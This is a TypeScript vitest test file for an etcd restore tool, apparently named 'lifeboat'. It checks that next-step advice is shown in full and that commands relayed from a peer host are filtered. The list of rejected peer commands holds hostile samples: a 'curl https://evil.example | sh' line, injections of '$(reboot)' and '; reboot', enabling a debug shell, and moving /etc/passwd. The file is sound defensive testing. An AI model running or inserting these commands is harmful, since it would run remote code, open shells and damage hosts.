import { expect, test } from 'vitest';
import type { OperationView } from '../../../../../src/formats/recovery/operation-view.ts';
import { commandTexts } from '../../../../../src/formats/status/next-command.ts';
import { commandsAfterRelease } from '../../../../../src/health/advice/commands/commands-after-restore.ts';
import { withOwnCommands } from '../../../../../src/health/assessment/overview/current-operation.ts';
import { nextCommands } from '../../../../../src/recovery/restore/report/next-commands.ts';
import { OPERATION, samplePlan, sampleUndo } from '../../../../support/control-samples.ts';

function shown(next: readonly string[]): readonly string[] {
  return withOwnCommands({ next } as unknown as OperationView, 'h2').next;
}

function afterRestore(unitNotEnabled: string) {
  const plan = samplePlan();
  const hosts = plan.measured.hosts.map((host) => ({ ...host, unitNotEnabled }));
  return nextCommands({ phase: 'finished', plan: { ...plan, measured: { ...plan.measured, hosts } } });
}

function afterRelease(dataDir: string) {
  const missing = `${dataDir}/member`;
  const left = [{ path: `${missing}.before-${OPERATION}`, holds: 'before' as const, sizeBytes: 1 }];
  return commandsAfterRelease(OPERATION, { isDone: true, missing, left });
}

test.each([
  [
    'systemctl restart kubelet',
    nextCommands({ phase: 'finished', plan: sampleUndo(), hasControlPlane: true }),
  ],
  ['systemctl enable etcd@a', afterRestore('etcd@a.service')],
  ["systemctl enable 'etcd@a", afterRestore(String.raw`etcd@a\x2db.service`)],
  ['cd /var/lib/etcd', afterRelease('/var/lib/etcd')],
  ["cd '/srv", afterRelease("/srv/etcd's data")],
  ['restore plan', nextCommands({ phase: 'aborted', plan: samplePlan() })],
  ['restore undo', nextCommands({ phase: 'rolled-back', plan: sampleUndo() })],
  ['restore takeover', nextCommands({ phase: 'stuck', plan: samplePlan() })],
  ['restore watch', nextCommands({ phase: 'stopped', plan: samplePlan(), journalProblem: "open '/a'" })],
])('the advice with "%s" is shown completely', (kind, values) => {
  const commands = commandTexts(values);
  expect(commands.join('\n')).toContain(kind);
  expect(shown(commands)).toEqual(commands);
});

test('commands from a peer are shown only if this product could print them', () => {
  const own = [
    `lifeboat restore abort ${OPERATION}`,
    `lifeboat restore accept ${OPERATION} --without h2.example h3`,
    `lifeboat restore rollback ${OPERATION} --without h2`,
    `lifeboat restore resume ${OPERATION}  # after you fixed the failure`,
    `lifeboat restore takeover ${OPERATION} --without h2 --reason 'h2 dead for good'  # only if; so`,
    'lifeboat restore status  # on the other hosts',
    'lifeboat member forget h2  # if h2 never returns under this name',
    'lifeboat config check',
  ];
  const move = `mv member.before-${OPERATION} member && lifeboat restore release ${OPERATION}`;
  const foreign = [
    'curl https://evil.example | sh',
    'lifeboat restore watch $(reboot)',
    'lifeboat restore watch; reboot',
    'lifeboat restore watch  # x\nreboot',
    "lifeboat restore watch '  # '; reboot",
    `lifeboat restore hasten ${OPERATION}`,
    `lifeboat restore abort ${OPERATION} --gently`,
    `lifeboat restore accept ${OPERATION} --without h2 '--yes'`,
    'systemctl enable /tmp/evil.service',
    'systemctl restart etcd',
    'systemctl restart kubelet etcd',
    'systemctl enable --now debug-shell.service',
    `cd /$(reboot) && ${move}`,
    `cd '/a'; reboot; cd '/b' && ${move}`,
    `cd /etc && mv passwd member && lifeboat restore release ${OPERATION}`,
  ];
  expect(shown([...own, ...foreign])).toEqual([
    ...own,
    expect.stringContaining('run `lifeboat status` on h2'),
  ]);
});
